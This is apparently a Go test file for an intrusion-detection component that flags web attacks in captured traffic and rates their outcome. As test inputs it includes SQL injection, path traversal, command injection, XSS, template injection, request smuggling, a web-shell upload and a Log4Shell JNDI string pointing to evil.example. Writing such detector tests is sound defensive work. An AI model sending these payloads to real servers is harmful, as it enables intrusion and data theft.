package webattack

import (
	"bytes"
	"compress/gzip"
	"encoding/base64"
	"encoding/binary"
	"fmt"
	"net/netip"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"

	"fengsui/analyze/alert"
	"fengsui/analyze/engine"
	"fengsui/analyze/webattack/webtest"
	"fengsui/capture/flow"
	"fengsui/capture/packettest"
	"fengsui/capture/pipeline"
	"fengsui/capture/source"
	"fengsui/internal/testenv"
)

func alertsOf(t *testing.T, request, response string) []*alert.Alert {
	t.Helper()
	alerts, err := webtest.Exchange(New(nil), request, response)
	check(t, err)
	return alerts
}

func replayed(t *testing.T, d *Detector, c *packettest.Capture) []*alert.Alert {
	t.Helper()
	alerts, err := webtest.Run(d, source.PcapBytes("test", c.Pcap(binary.LittleEndian, false)))
	check(t, err)
	return alerts
}

func TestOutcomeComesFromTheResponse(t *testing.T) {
	const passwd, none = "root:x:0:0:root:/root:/bin/bash", alert.Outcome("")
	for _, c := range []struct {
		value  string
		status int
		page   string
		want   alert.Outcome
		level  alert.Level
	}{
		{"1' or 1=1--", 200, "no rows", alert.OutcomeAttempt, alert.Medium},
		{"1' or 1=1--", 403, "forbidden", alert.OutcomeFailed, alert.Medium},
		{"1' or 1=1--", 200, "<title>网站防火墙</title>", alert.OutcomeFailed, alert.Medium},
		{"1' or 1=1--", 500, "You have an error in your SQL syntax", alert.OutcomeSucceeded, alert.High},
		{"1 union select md5(1)", 200, "c4ca4238a0b923820dcc509a6f75849b", alert.OutcomeSucceeded, alert.High},
		{"1 union select concat(0x7178787871,user())", 200, "qxxxqroot", alert.OutcomeSucceeded, alert.High},
		{"1'", 200, "no rows", none, 0},
		{"1'", 500, "Unclosed quotation mark", alert.OutcomeSucceeded, alert.High},
		{"../../etc/passwd", 200, strings.Repeat("x", 30_000) + passwd, alert.OutcomeSucceeded, alert.High},
		{"../../etc/passwd", 404, "", alert.OutcomeFailed, alert.Medium},
		{";id", 200, "uid=0(root) gid=0(root)", alert.OutcomeSucceeded, alert.Critical},
		{";id", 403, "", alert.OutcomeFailed, alert.Medium},
		{";echo " + passwd + " > /tmp/a", 200, "you sent " + passwd, alert.OutcomeAttempt, alert.High},
		{"name|id", 200, "", none, 0},
		{"name|id", 200, "uid=33(www-data) gid=33(www-data)", alert.OutcomeSucceeded, alert.Critical},
		{"<script>alert(1)</script>", 200, "<p><script>alert(1)</script></p>", alert.OutcomeSucceeded, alert.High},
		{"<script>alert(1)</script>", 200, "&lt;script&gt;alert(1)&lt;/script&gt;", alert.OutcomeAttempt, alert.Medium},
		{"';alert(1)//", 200, `var a='\';alert(1)//'`, alert.OutcomeAttempt, alert.Medium},
		{"{{1337*1337}}", 200, "Hello 1787569", alert.OutcomeSucceeded, alert.Critical},
		{"{{7*7}}", 200, "Hello 1490", alert.OutcomeAttempt, alert.High},
		{"${jndi:ldap://evil.example/a}", 404, "", alert.OutcomeAttempt, alert.High},
	} {
		got := alertsOf(t, webtest.Request("query", c.value), webtest.Response(c.status, c.page))
		if c.want == none && len(got) > 0 ||
			c.want != none && (len(got) != 1 || got[0].Outcome != c.want || got[0].Level() != c.level) {
			t.Errorf("%s, %d: want %q at level %d, got %+v", c.value, c.status, c.want, c.level, got)
		}
	}
}

func TestAlertSaysWhoAndWhy(t *testing.T) {
	got := alertsOf(t, webtest.Request("target", "/a?x=1&id=1%2527%2520or%25201=1--&b=2+or+2=2"),
		webtest.Response(200, "ok"))
	if len(got) != 1 {
		t.Fatalf("want one alert for a request and class: %v", rules(got))
	}
	a := got[0]
	if a.Detector != "web" || a.Src != packettest.Client || a.Dst != packettest.Server ||
		a.Target != alert.SideDestination || a.FlowID == 0 || !a.HasTx || a.PacketNumber == 0 {
		t.Errorf("%+v", a)
	}
	want := []string{
		"GET /a: query parameter id has an added SQL condition (decoded: URL → URL)",
		"Payload: ' or 1=1--",
		"Status 200, with no sign that it worked",
	}
	if !slices.Equal(a.Metadata["why"], want) || len(a.Metadata["why_zh"]) != 3 ||
		a.Metadata["title_zh"][0] != "SQL 注入攻击" {
		t.Errorf("%q", a.Metadata)
	}
}

func TestSecretsAreNotQuoted(t *testing.T) {
	for _, request := range []string{
		webtest.Request("form:userPwd", "' or 'hunter2'='hunter2"),
		webtest.Request("json:password", "' or 'hunter2'='hunter2"),
		webtest.Request("cookie", "' or 'hunter2'='hunter2"),
		webtest.Request("form:user", "hunter2' or 1=1--"),
		webtest.Request("header:Authorization",
			"Basic "+base64.StdEncoding.EncodeToString([]byte("admin' or 1=1-- :hunter2"))),
		webtest.Request("body:text/plain", "a ${jndi:ldap://e/a}&password=hunter2"),
		webtest.Request("query", "1 or phone=13812345678"),
	} {
		got := alertsOf(t, request, "")
		if len(got) == 0 {
			t.Fatalf("no alert: %s", request)
		}
		if said := fmt.Sprint(got[0].Metadata); strings.Contains(said, "hunter2") ||
			strings.Contains(said, "12345678") {
			t.Error(said)
		}
	}
}

func TestDetectionIsSwitchedOff(t *testing.T) {
	d := New(func(id string) bool { return id == "web-xss" })
	got, err := webtest.Exchange(d, webtest.Request("target", "/?a=<script>alert(1)</script>&b=../../etc/passwd"), "")
	if check(t, err); !slices.Equal(rules(got), []string{"web-path-traversal"}) {
		t.Error(rules(got))
	}
}

func TestWaitingAlertIsRaisedWithoutAResponse(t *testing.T) {
	for _, swap := range []bool{false, true} {
		var got []*alert.Alert
		e := engine.New(&engine.Ruleset{Detectors: []engine.Detector{New(nil)}})
		p := pipeline.New(pipeline.Config{},
			[]pipeline.Inspector{e.NewWorker(func(a *alert.Alert) { got = append(got, a) })}, nil)
		c := packettest.NewCapture()
		webtest.Send(c.TCP(packettest.Client, packettest.Server).Handshake(), flow.ToServer,
			webtest.Request("query", ";whoami"))
		for i := range c.Frames {
			p.Frame(&c.Frames[i])
		}
		if len(got) > 0 {
			t.Fatal("it did not wait")
		}
		if swap {
			e.Swap(nil)
		} else {
			c.Now = c.Now.Add(responseTimeout + time.Second)
		}
		c.UDP(packettest.Client, packettest.Server, []byte("other traffic"))
		if p.Frame(&c.Frames[len(c.Frames)-1]); len(got) != 1 || got[0].Outcome != alert.OutcomeAttempt {
			t.Errorf("swap %v: %+v", swap, got)
		}
		if p.Flush(); len(got) != 1 {
			t.Errorf("swap %v: %d alerts in the end", swap, len(got))
		}
	}
}

func TestResponseCountsOnAConnectionThatStaysOpen(t *testing.T) {
	c := packettest.NewCapture()
	v := c.TCP(packettest.Client, packettest.Server).Handshake()
	webtest.Send(v, flow.ToServer, webtest.Request("query", ";id"))
	webtest.Send(v, flow.ToClient, webtest.Response(200, "uid=0(root) gid=0(root)"))
	c.Now = c.Now.Add(4 * responseTimeout)
	v.Close()
	if got := replayed(t, New(nil), c); len(got) != 1 || got[0].Outcome != alert.OutcomeSucceeded {
		t.Errorf("%+v", got)
	}
}

func TestDelayShowsSuccess(t *testing.T) {
	c := packettest.NewCapture()
	v := c.TCP(packettest.Client, packettest.Server).Handshake()
	webtest.Send(v, flow.ToServer, webtest.Request("query", "1 and sleep(5)"))
	c.Now = c.Now.Add(5 * time.Second)
	webtest.Send(v, flow.ToClient, webtest.Response(200, "ok"))
	if got := replayed(t, New(nil), c); len(got) != 1 || got[0].Outcome != alert.OutcomeSucceeded {
		t.Errorf("%+v", got)
	}
}

func TestPipelinedRequestsKeepTheirResponses(t *testing.T) {
	attack := webtest.Request("query", "../../etc/passwd")
	got := alertsOf(t, attack+webtest.Request("query", "fine")+attack,
		webtest.Response(403, "")+webtest.Response(200, "")+webtest.Response(200, "root:x:0:0:"))
	if len(got) != 2 || got[0].Outcome != alert.OutcomeFailed || got[1].Outcome != alert.OutcomeSucceeded ||
		got[1].TxID != 2 {
		t.Errorf("%+v", got)
	}
}

func TestFloodLosesNoAlert(t *testing.T) {
	c, d := packettest.NewCapture(), New(nil)
	c.Step = time.Microsecond
	for port := range uint16(waitingMax + 10) {
		v := c.TCP(netip.AddrPortFrom(packettest.Client.Addr(), 10000+port), packettest.Server).Handshake()
		webtest.Send(v, flow.ToServer, "GET /?a=;whoami HTTP/1.1\r\nHost: a\r\n\r\n")
		v.Ack(flow.ToServer)
	}
	if got := replayed(t, d, c); len(got) != waitingMax+10 || d.Stats().Hurried != 10 {
		t.Errorf("%d alerts, %+v", len(got), d.Stats())
	}
}

func TestAttacksBeyondTheLimitDoNotWait(t *testing.T) {
	c, d := packettest.NewCapture(), New(nil)
	d.Limit(3)
	for port := range uint16(5) {
		v := c.TCP(netip.AddrPortFrom(packettest.Client.Addr(), 10000+port), packettest.Server).Handshake()
		webtest.Send(v, flow.ToServer, "GET /?a=;whoami HTTP/1.1\r\nHost: a\r\n\r\n")
		v.Ack(flow.ToServer)
		webtest.Send(v, flow.ToClient, "HTTP/1.1 ") // the pipeline now shows the request
		v.Ack(flow.ToClient)
	}
	alerts := 0
	pipe := pipeline.New(pipeline.Config{}, []pipeline.Inspector{d.NewInspector(func(*alert.Alert) { alerts++ })}, nil)
	for i := range c.Frames {
		pipe.Frame(&c.Frames[i])
	}
	if d.Waiting() != 3 || d.Stats().Hurried != 2 || alerts != 2 {
		t.Errorf("%d wait, %d alerts, %+v", d.Waiting(), alerts, d.Stats())
	}
	if pipe.Flush(); d.Waiting() != 0 || alerts != 5 {
		t.Errorf("at the end %d wait, %d alerts", d.Waiting(), alerts)
	}
}

func TestHTTP2(t *testing.T) {
	side := func(start string, fields ...string) string {
		var out, block bytes.Buffer
		out.WriteString(start)
		for e, i := hpack.NewEncoder(&block), 0; i < len(fields); i += 2 {
			check(t, e.WriteField(hpack.HeaderField{Name: fields[i], Value: fields[i+1]}))
		}
		f := http2.NewFramer(&out, nil)
		check(t, f.WriteSettings())
		check(t, f.WriteHeaders(http2.HeadersFrameParam{
			StreamID:      1,
			BlockFragment: block.Bytes(),
			EndHeaders:    true,
			EndStream:     true,
		}))
		check(t, f.WriteWindowUpdate(1, 100))
		return out.String()
	}
	got := alertsOf(t,
		side(http2.ClientPreface, ":method", "GET", ":scheme", "http", ":authority", "a.example", ":path",
			"/?id=1+or+1=1"),
		side("", ":status", "403"))
	if len(got) != 1 || got[0].AppProto != "http2" || got[0].Outcome != alert.OutcomeFailed {
		t.Errorf("%+v", got)
	}
}

func TestWholeRequests(t *testing.T) {
	var zipped bytes.Buffer
	z := gzip.NewWriter(&zipped)
	_, err := z.Write([]byte("\xac\xed\x00\x05sr\x00\x20org.apache.commons.beanutils.BeanComparator"))
	check(t, err)
	check(t, z.Close())
	part := func(name, content string) string {
		return "--b\r\nContent-Disposition: form-data; name=\"f\"; filename=\"" + name + "\"\r\n\r\n" + content + "\r\n"
	}
	for request, want := range map[string]string{
		"POST / HTTP/1.1\r\nHost: a\r\nContent-Length: 5\r\nTransfer-Encoding: chunked\r\n\r\n0\r\n\r\n":         "web-request-smuggling",
		"POST / HTTP/1.1\r\nHost: a\r\nContent-Length: 1\r\nContent-Length: 2\r\n\r\nx":                          "web-request-smuggling",
		"POST / HTTP/1.1\r\nHost: a\r\nContent-Length: 1\r\nContent-Length: 1\r\n\r\nx":                          "",
		"POST / HTTP/1.1\r\nHost: a\r\nTransfer-Encoding: chunked\r\n\r\n6\r\nid=1+o\r\n5\r\nr+1=1\r\n0\r\n\r\n": "web-sql-injection",
		"POST /?a=;whoami HTTP/1.1\r\nHost: a\r\nContent-Length: 500\r\n\r\nnever finished":                      "web-command-injection",
		webtest.Request("form",
			base64.StdEncoding.EncodeToString(zipped.Bytes())): "web-deserialization",
		webtest.Request("body:multipart/form-data; boundary=b",
			part("a.jpg", strings.Repeat("\x00", 150<<10))+part("b.php", "<?php echo 1;")+
				"--b--\r\n"): "web-shell-upload",
		// in GBK, | is half a letter
		webtest.Request("target", "/?q=%b1%7cid"): "",
	} {
		if got := strings.Join(rules(alertsOf(t, request, "")), " "); got != want {
			t.Errorf("%.120q: got %q, want %q", request, got, want)
		}
	}
}

func TestRealCaptures(t *testing.T) {
	dir := testenv.Data(t, "pcaps")
	labels, err := os.ReadFile(filepath.Join(dir, "labels.tsv"))
	if err != nil {
		t.Fatal(err)
	}
	want := map[string]string{
		"malcolm-cve-2021-44228-log4j-user_agent.pcap":       "web-jndi-injection",
		"malcolm-cve-2021-44228-log4j-webapp.pcap":           "web-jndi-injection",
		"malcolm-CVE-2021-41773-apache_exploit_success.pcap": "web-path-traversal",
		"malcolm-zeek-httpattacks-http.pcap":                 "web-request-smuggling",
		"ndpi-WebattackSQLinj.pcap":                          "web-sql-injection",
		"zeek-http-cooper-grill-dvwa.pcapng":                 "web-sql-injection",
	}
	for line := range strings.Lines(string(labels)) {
		label, name, _ := strings.Cut(strings.TrimSpace(line), "\t")
		if label != "harmless" && want[name] == "" {
			continue
		}
		got, err := webtest.Run(New(nil), source.PcapFile(filepath.Join(dir, name), source.FileOptions{}))
		check(t, err)
		if label == "harmless" && len(got) > 0 {
			t.Errorf("%s: %q", name, got[0].Metadata["why"])
		} else if label != "harmless" && !slices.Contains(rules(got), want[name]) {
			t.Errorf("%s: %v", name, rules(got))
		}
	}
}
